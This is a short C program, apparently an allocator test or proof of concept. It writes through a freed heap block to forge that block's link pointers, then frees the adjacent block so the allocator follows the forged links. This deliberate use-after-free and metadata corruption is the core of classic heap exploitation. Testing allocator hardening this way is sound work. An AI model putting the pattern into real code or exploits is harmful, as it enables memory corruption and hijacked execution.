// Overwrites the links of a freed block, and then makes the allocator follow them.
#include <stdlib.h>

int main(void) {
    void **first = malloc(4096), *second = malloc(4096), *last = calloc(1, 4096);
    free(first);
    first[0] = first[1] = last;
    free(second);
    return 0;
}
